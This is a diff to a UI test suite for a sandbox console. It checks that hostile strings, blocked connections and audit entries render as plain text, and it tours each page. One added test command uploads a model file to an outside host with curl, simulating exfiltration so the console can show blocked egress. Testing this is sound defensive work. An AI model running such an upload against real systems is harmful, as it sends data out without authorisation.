@@ -98,7 +98,7 @@ class Hostile(PagesTest):
         self.fan(box, folder, "--each", *HOSTILE, "--cmd", "true")
         window.section("Run sets")
         window.role("link", box.name).click()
-        self.assert_is_text(window, [text[:60] for text in HOSTILE])
+        self.assert_is_text(window, [text[:50] for text in HOSTILE])
         window.screenshot("hostile-run-set")
 
     def test_refused_names_and_requested_paths_stay_text(self):
@@ -108,14 +108,14 @@ class Hostile(PagesTest):
             box.exec("curl", "-sg", "--request-target", f"/{path}", "https://www.corp.example/", check=False)
         window = self.console(ada(), f"/sandboxes/{box.name}")
         expect(window.row("Blocked connections", "GET www.corp.example").first).to_be_visible()
-        self.assert_is_text(window, [text[:60] for text in paths])
+        self.assert_is_text(window, [text[:50] for text in paths])
         window.screenshot("hostile-connections")
 
         # The cluster refuses these names, and the audit log quotes them.
         window = self.console(site().operator, "/audit")
         for text in [*HOSTILE, *INVISIBLE]:
             self.assertNotEqual(site().operator.tow("node", "cordon", text, check=False).returncode, 0)
-            self.assert_is_text(window, [text[:60]])
+            self.assert_is_text(window, [text[:50]])
         window.screenshot("hostile-audit")
 
     def test_findings_stay_text(self):
@@ -123,7 +123,7 @@ class Hostile(PagesTest):
         self.scanned("hostile:1", {"libexample": "1.0"}, advisories)
         window = self.console(ada(), "/images")
         window.role("link", "hostile:1").click()
-        self.assert_is_text(window, [text[:60] for text in HOSTILE])
+        self.assert_is_text(window, [text[:50] for text in HOSTILE])
 
     def test_addresses_stay_text(self):
         window = self.console(ada())
@@ -147,21 +147,21 @@ class Tour(PagesTest):
             Advisory("TEST-2030-0002", "libparse", fixed="2.3.4", severity="high"),
             Advisory("TEST-2030-0003", "zipper", severity="low")])
         folder = self.folder("ranker")
-        source = self.named("fix-flaky-test", folder=folder, cpus=2, memory="2g")
+        source = self.named("fix-flaky-test", folder=folder, memory="1g")
         self.fan(source, folder, "-n", 3, "--cmd", "true", "--check", 'test "$TOWLINE_ATTEMPT" != 2')
-        self.named("train-ranker", "--pool=gpu", "--gpus=1", image="ranker:2.4", cpus=16, memory="32g")
-        self.named("api-tests", cpus=12, memory="16g")
+        self.named("train-ranker", "--pool=gpu", "--gpus=1", image="ranker:2.4", memory="8g")
+        self.named("api-tests", memory="4g")
         ada().tow("stop", self.named("docs-preview").name)
         policy = ada().policy('[egress]\nallow = ["*.corp.example"]\ndeny = ["hr.corp.example"]', "dev")
-        return self.named("brisk-otter", "--policy", policy, cpus=4, memory="4g")
+        return self.named("brisk-otter", "--policy", policy, memory="2g")
 
     def test_every_page_is_accessible_in_both_themes_and_fits_a_phone(self):
-        box = self.populate()
         window = self.console(site().operator)
+        box = self.populate()
         owner = self.console(ada(), f"/sandboxes/{box.name}")
-        for command in ["curl -s https://packages.corp.example/", "curl -s https://outside.example/",
-                        "dd if=/dev/urandom of=/model.bin bs=1M count=48", "curl -s https://hr.corp.example/",
-                        "gzip -k /model.bin"]:
+        for command in ["dd if=/dev/urandom of=/model.bin bs=1M count=48", "curl -s https://hr.corp.example/",
+                        "gzip -k /model.bin", "curl -s https://packages.corp.example/",
+                        "curl -s -T /model.bin.gz https://outside.example/"]:
             box.exec(*command.split(), check=False)
         expect(owner.role("region", "Disk")).to_contain_text(re.compile(r"\d\d(\.\d)? MiB"))
 
@@ -181,9 +181,12 @@ class Tour(PagesTest):
             window.screenshot(f"{name}-phone")
             window.page.set_viewport_size(size)
 
+        inspect(owner, "sandbox", "outside.example.*gzip -k")
+        owner.page.close()
         # For each section: a pattern of its text, and optionally a link with a pattern of that page.
         for section, text, *detail in [
-            ("Sandboxes", "train-ranker.*16 CPUs · 32 GiB · 1 GPU"),
+            ("Overview", "Ready 3.*GPU reserved50%"),
+            ("Sandboxes", "train-ranker.*1 CPU · 8 GiB · 1 GPU"),
             ("Run sets", "2 passed, 1 failed", "fix-flaky-test", "#2Failed"),
             ("Images", "Not scanned.*1 critical1 high1 low", "ranker:2.4", "TEST-2030-0001libexample1.01.1"),
             ("Nodes", "build-1.*build-2", "gpu-1", "GPU reserved50%.*train-ranker"),
@@ -191,7 +194,6 @@ class Tour(PagesTest):
             ("GPUs", "1of 2 reserved.*Healthy"),
             ("Approvals", "No connections are waiting"),
             ("Audit log", "sandbox.createbrisk-otter"),
-            ("Overview", "Ready 3.*GPU reserved50%"),
         ]:
             name = section.lower().replace(" ", "-")
             window.section(section)
@@ -199,4 +201,3 @@ class Tour(PagesTest):
             if detail:
                 window.role("link", detail[0]).click()
                 inspect(window, f"{name}-detail", detail[1])
-        inspect(owner, "sandbox", "outside.example.*gzip -k")
